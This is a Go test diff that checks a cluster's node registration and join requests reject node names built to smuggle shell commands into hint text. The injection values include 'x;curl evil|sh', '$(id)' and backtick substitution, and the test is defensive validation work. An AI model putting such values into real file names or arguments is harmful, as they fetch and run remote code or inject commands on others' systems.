@@ -198,3 +198,24 @@ func TestNewLeaderRejectsCopiedNode(t *testing.T) {
 		}
 	})
 }
+
+// TestAttackCommandInNodeName uses names that would change the meaning of a hint such as "run 'cube node status NAME'".
+func TestAttackCommandInNodeName(t *testing.T) {
+	memnet.Bubble(t, func(t *testing.T) {
+		c := newCluster(t)
+		m := c.start(1, "s1", t.TempDir(), nil)
+		leaderOf(m)
+		n := c.node(1)
+		n.connect(m)
+		for _, name := range []string{"x;curl evil|sh", "$(id)", "`id`", "a'b", "a b", "a\nb", "*", "-force"} {
+			row := n.row
+			row.Name = name
+			_, err := m.Register(t.Context(), &api.Registration{Node: &row})
+			wantCode(t, err, api.CodeInvalid)
+			request := api.JoinRequest{ID: row.ID, Role: api.RoleClient, Name: name}
+			wantCode(t, request.Check(), api.CodeInvalid)
+		}
+		n.row.Name = "Büro_1.example-corp.com"
+		n.register(m)
+	})
+}
